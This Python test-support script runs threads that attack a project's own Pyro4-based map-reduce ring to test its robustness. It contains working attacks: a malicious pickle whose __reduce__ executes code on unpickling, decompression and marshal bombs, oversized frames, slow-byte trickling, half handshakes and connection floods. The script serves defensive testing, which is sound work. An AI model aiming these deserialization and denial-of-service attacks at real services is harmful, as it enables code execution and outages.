"""Attacks a test's own ring from a process that can reach its ports but has no credentials.

    python tests/support/attacks.py MARKER HOST:PORT... [--certs FOLDER]

Several threads cycle through every attack that worked against unmodified Pyro4, on all the given
ports, until standard input is closed. The script then prints how often each attack ran. A
successful code injection would create the file MARKER. FOLDER holds certificates from an untrusted
authority. The attacks are throttled, so that any slowdown is due to the ring and not to a saturated
machine.
"""

from __future__ import annotations

import argparse
import contextlib
import itertools
import json
import marshal
import os
import pickle
import random
import ssl
import struct
import sys
import threading
import zlib
from collections import Counter, deque
from collections.abc import Callable
from pathlib import Path

from raw_pyro import (
    BATCH,
    CALL,
    COMPRESSED,
    CONNECT,
    INVOKE,
    ITEMSTREAM,
    KEEPSERIALIZED,
    ONEWAY,
    RawClient,
)

from map_reduce.messages.identifiers import Address

THREADS = 4
# Delay between two attacks of one thread.
PAUSE_S = 0.01
# Maximum number of connections that each thread leaves open.
KEPT_OPEN_MAX = 300
HELLO = b"hmap-reduce/12 control " + b"1" * 32
PROXY = {"__class__": "Pyro4.core.Proxy", "state": ["PYRO:x@127.0.0.1:9", [], [], [], 0.0, 0]}

Attack = Callable[["Attacker", RawClient], None]


class Evil:
    """An object that creates the file ``marker`` when it is unpickled."""

    def __init__(self, marker: str) -> None:
        self.marker = marker

    def __reduce__(self) -> tuple[object, ...]:
        return (open, (self.marker, "w"))


class Attacker(threading.Thread):
    """A thread that runs each attack in turn."""

    def __init__(
        self, number: int, addresses: list[Address], marker: str, certs: Path | None
    ) -> None:
        super().__init__(name=f"attacker {number}")
        self.draw = random.Random(number)
        first = number * len(ATTACKS) // THREADS
        self.turns = itertools.cycle(ATTACKS[first:] + ATTACKS[:first])
        self.addresses = addresses
        self.evil = pickle.dumps(Evil(marker))
        self.certs = certs
        self.made: Counter[str] = Counter()
        self.stop = threading.Event()
        self.open: deque[RawClient] = deque()

    def run(self) -> None:
        while not self.stop.wait(PAUSE_S):
            attack = next(self.turns)
            self.made[attack.__name__] += 1
            try:
                raw_client = RawClient(self.draw.choice(self.addresses))
                raw_client.sock.settimeout(0.05)
                attack(self, raw_client)
            except (OSError, ValueError):
                # The node is allowed to drop an attacker's connection.
                pass
            else:
                self.open.append(raw_client)
            while len(self.open) > KEPT_OPEN_MAX:
                self.open.popleft().close()
        while self.open:
            self.open.pop().close()


def disconnect(raw_client: RawClient) -> None:
    with contextlib.suppress(TimeoutError):
        raw_client.receive()
    raw_client.close()


def silence(attacker: Attacker, raw_client: RawClient) -> None:
    pass


def half_a_header(attacker: Attacker, raw_client: RawClient) -> None:
    raw_client.send(RawClient.frame(CONNECT, HELLO)[: attacker.draw.randrange(1, 24)])


def half_a_handshake(attacker: Attacker, raw_client: RawClient) -> None:
    raw_client.send(RawClient.frame(CONNECT, HELLO))


def trickle_bytes(attacker: Attacker, raw_client: RawClient) -> None:
    for byte in RawClient.frame(CONNECT, HELLO)[:20]:
        raw_client.sock.send(bytes([byte]))
        attacker.stop.wait(0.01)


def garbage_and_reset(attacker: Attacker, raw_client: RawClient) -> None:
    raw_client.send(attacker.draw.randbytes(attacker.draw.randrange(64)))
    raw_client.reset()


def another_protocol(attacker: Attacker, raw_client: RawClient) -> None:
    raw_client.send(b"GET / HTTP/1.1\r\nHost: localhost\r\n\r\n")
    disconnect(raw_client)


def pickled(attacker: Attacker, raw_client: RawClient) -> None:
    kind = attacker.draw.choice((CONNECT, INVOKE))
    raw_client.send(
        RawClient.frame(kind, attacker.evil, serializer=attacker.draw.choice((4, 5, 7, 8, 77)))
    )
    disconnect(raw_client)


def marshalled(attacker: Attacker, raw_client: RawClient) -> None:
    tuple_bomb = b"(" + struct.pack("<i", 50_000_000)
    body = attacker.draw.choice((tuple_bomb, b"[" * 1000, marshal.dumps({"handshake": "x"})))
    raw_client.send(RawClient.frame(CONNECT, body, serializer=attacker.draw.choice((3, 77))))
    disconnect(raw_client)


def a_proxy_to_call_back(attacker: Attacker, raw_client: RawClient) -> None:
    body = json.dumps({"handshake": PROXY, "object": "Pyro.Daemon"}).encode()
    raw_client.send(RawClient.frame(CONNECT, body, serializer=attacker.draw.choice((1, 2, 6, 77))))
    disconnect(raw_client)


def inflating(attacker: Attacker, raw_client: RawClient) -> None:
    bomb = zlib.compress(bytes(1 << 24), 9)
    raw_client.send(
        RawClient.frame(attacker.draw.choice((CONNECT, INVOKE)), bomb, flags=COMPRESSED)
    )
    disconnect(raw_client)


def other_flags(attacker: Attacker, raw_client: RawClient) -> None:
    flags = attacker.draw.choice((BATCH, ONEWAY, ITEMSTREAM, KEEPSERIALIZED))
    annotation = struct.pack("!4sH", b"BLBI", 5) + b"(\xff\xff\xff\x7f"
    raw_client.send(RawClient.frame(INVOKE, CALL, flags=flags, annotations=annotation))
    disconnect(raw_client)


def what_is_registered(attacker: Attacker, raw_client: RawClient) -> None:
    raw_client.send(RawClient.frame(INVOKE, b"cPyro.Daemon\nregistered\n"))
    disconnect(raw_client)


def too_long(attacker: Attacker, raw_client: RawClient) -> None:
    raw_client.send(RawClient.frame(attacker.draw.choice((CONNECT, INVOKE)), size=400 << 20))
    with contextlib.suppress(OSError):
        for _ in range(64):
            raw_client.sock.sendall(bytes(1 << 16))
    raw_client.close()


def a_wrong_proof(attacker: Attacker, raw_client: RawClient) -> None:
    raw_client.handshake(secret=attacker.draw.randbytes(32))
    raw_client.send(RawClient.frame(INVOKE, CALL + attacker.evil))
    disconnect(raw_client)


def a_handshake_that_stops(attacker: Attacker, raw_client: RawClient) -> None:
    incoming, outgoing = ssl.MemoryBIO(), ssl.MemoryBIO()
    client = ssl.create_default_context().wrap_bio(incoming, outgoing, server_hostname="x")
    with contextlib.suppress(ssl.SSLWantReadError):
        client.do_handshake()
    raw_client.send(outgoing.read()[: attacker.draw.choice((10, 100, 1000))])


def foreign_certificates(attacker: Attacker, raw_client: RawClient) -> None:
    context = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
    context.check_hostname = False
    context.verify_mode = ssl.CERT_NONE
    if attacker.certs is not None and attacker.draw.random() < 0.7:
        context.load_cert_chain(attacker.certs / "certificate.pem", attacker.certs / "key.pem")
    raw_client.sock.settimeout(2)
    raw_client.sock = context.wrap_socket(raw_client.sock)
    raw_client.send(
        RawClient.frame(CONNECT, b"hmap-reduce/12 control") + RawClient.frame(INVOKE, attacker.evil)
    )
    disconnect(raw_client)


def many_at_once(attacker: Attacker, raw_client: RawClient) -> None:
    raw_client.close()
    for _ in range(20):
        attacker.open.append(RawClient(attacker.draw.choice(attacker.addresses)))


ATTACKS: tuple[Attack, ...] = (
    *(silence, half_a_header, half_a_handshake, trickle_bytes, garbage_and_reset),
    *(another_protocol, pickled, marshalled, a_proxy_to_call_back, inflating, other_flags),
    *(what_is_registered, too_long, a_wrong_proof, a_handshake_that_stops),
    *(foreign_certificates, many_at_once),
)


def main() -> None:
    parser = argparse.ArgumentParser(description=__doc__)
    parser.add_argument("marker")
    parser.add_argument("addresses", nargs="+", type=Address.parse)
    parser.add_argument("--certs", type=Path)
    options = parser.parse_args()
    attackers = [
        Attacker(number, options.addresses, options.marker, options.certs)
        for number in range(THREADS)
    ]
    for attacker in attackers:
        attacker.start()
    print("attacking", flush=True)
    while os.read(0, 1):
        pass
    for attacker in attackers:
        attacker.stop.set()
    for attacker in attackers:
        attacker.join()
    json.dump(sum((attacker.made for attacker in attackers), Counter()), sys.stdout)


if __name__ == "__main__":
    main()
